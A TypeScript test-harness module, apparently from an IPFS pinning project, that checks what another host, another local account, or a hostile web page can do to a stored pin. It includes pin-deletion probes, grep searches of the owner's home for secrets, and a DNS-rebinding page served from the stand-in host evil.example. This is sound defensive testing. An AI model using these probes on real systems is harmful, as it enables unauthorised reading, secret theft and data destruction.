/** Determines what a visitor can do to one pin of a peer. */
import { readdirSync } from 'node:fs'
import { join } from 'node:path'
import { Browser } from '../harness/browser.ts'
import { HostileSite } from '../harness/hostile-site.ts'
import type { PageRequest } from '../harness/hostile-site.ts'
import type { Machine } from '../harness/machines.ts'
import { runProgram } from '../harness/process.ts'

const NOBODY = ['setpriv', '--reuid=65534', '--regid=65534', '--clear-groups']

/** The pin, and where it is stored. */
export interface Target {
  readonly machine: Machine
  readonly home: string
  readonly cid: string
  readonly content: string
}

/** What a visitor has got. The owner checks afterward whether the pin was destroyed. */
export interface Findings {
  readonly canRead: boolean
  readonly canList: boolean
}

interface Probe {
  readonly kind: 'read' | 'list' | 'destroy'
  readonly method: string
  readonly path: string
}

/** Each way to read, list or remove a pin through a gateway, the REST API, the Pinning Service API or an RPC API. */
function probesFor(cid: string): Probe[] {
  return [
    { kind: 'read', method: 'GET', path: `/ipfs/${cid}` },
    { kind: 'read', method: 'GET', path: `/content/${cid}` },
    { kind: 'read', method: 'POST', path: `/api/v0/cat?arg=${cid}` },
    { kind: 'list', method: 'GET', path: '/allocations' },
    { kind: 'list', method: 'GET', path: '/pins' },
    { kind: 'list', method: 'POST', path: '/api/v0/pin/ls' },
    { kind: 'destroy', method: 'DELETE', path: `/pins/${cid}` },
    { kind: 'destroy', method: 'POST', path: `/api/v0/pin/rm?arg=${cid}` }
  ]
}

/** The TCP ports of the machine, except those of libp2p, which do not speak HTTP. */
function httpPortsOf({ namespace }: Machine): number[] {
  const listeners = namespace.run('ss', '-Hltn').matchAll(/^\S+ +\d+ +\d+ +\S+:(\d+) /gm)
  const ports = new Set(Array.from(listeners, ([, port]) => Number(port)))
  const respond = (port: number): string =>
    namespace.run('sh', '-c', `curl -s -m 5 -o /dev/null -w '%{http_code}' 127.0.0.1:${port}/none; true`)
  return [...ports].filter((port) => respond(port) !== '000')
}

/** Sends all probes to each base URL with curl. */
async function withCurl(
  { cid, content }: Target,
  bases: readonly string[],
  { prefix, flags = [] }: { prefix: readonly string[]; flags?: readonly string[] }
): Promise<Findings> {
  const found = { canRead: false, canList: false }
  for (const { kind, method, path } of probesFor(cid)) {
    const urls = bases.map((base) => base + path)
    const { stdout } = await runProgram('curl', ['-fs', '-m', '60', '-X', method, ...flags, ...urls], { prefix })
    found.canRead ||= kind === 'read' && stdout.includes(content)
    found.canList ||= kind === 'list' && stdout.includes(cid)
  }
  return found
}

export function merge(...all: readonly Findings[]): Findings {
  return { canRead: all.some(({ canRead }) => canRead), canList: all.some(({ canList }) => canList) }
}

export function fromHost(target: Target, { namespace }: Machine): Promise<Findings> {
  const bases = httpPortsOf(target.machine).map((port) => `http://${target.machine.host}:${port}`)
  return withCurl(target, bases, namespace)
}

/** Another account tries the ports, each Unix socket and the files. */
export async function fromAccount(target: Target): Promise<Findings> {
  const { machine, home, content } = target
  const prefix = [...machine.namespace.prefix, ...NOBODY]
  const bases = httpPortsOf(machine).map((port) => `http://127.0.0.1:${port}`)
  const all = [await withCurl(target, bases, { prefix })]
  for (const entry of readdirSync(home, { recursive: true, withFileTypes: true }).filter((each) => each.isSocket())) {
    const socket = join(entry.parentPath, entry.name)
    all.push(await withCurl(target, ['http://localhost'], { prefix, flags: ['--unix-socket', socket] }))
  }
  const holds = async (...patterns: string[]): Promise<boolean> =>
    (await runProgram('grep', ['-rqsE', patterns.join('|'), home], { prefix })).code === 0
  // A secret in a readable file gives access to the pinset.
  return merge(...all, { canRead: await holds(content), canList: await holds(target.cid, '"(auth_)?secret"') })
}

/** A page of another origin sends each probe directly, and after DNS rebinding to each port. */
export async function fromPage({ machine, cid }: Target, chromium: string): Promise<Findings> {
  const succeeded = new Set<Probe['kind']>()
  const visit = async (requests: readonly (Probe & PageRequest)[], upstream?: number): Promise<void> => {
    await using site = await HostileSite.open(requests, undefined, upstream)
    await using _browser = new Browser(chromium, `http://evil.example:${site.port}/page`, {
      'evil.example': '127.0.0.1'
    })
    const statuses = await site.report
    for (const { kind, method, url } of requests) if (statuses[`${method} ${url}`] === 200) succeeded.add(kind)
  }
  const direct: (Probe & PageRequest)[] = []
  const probes = probesFor(cid)
  for (const port of httpPortsOf(machine)) {
    const reached = await machine.namespace.reach(port)
    direct.push(...probes.map((probe) => ({ ...probe, url: `http://127.0.0.1:${reached}${probe.path}` })))
    const rebound = probes.map((probe) => ({ ...probe, url: probe.path }))
    await visit(rebound, reached)
  }
  await visit(direct)
  return { canRead: succeeded.has('read'), canList: succeeded.has('list') }
}
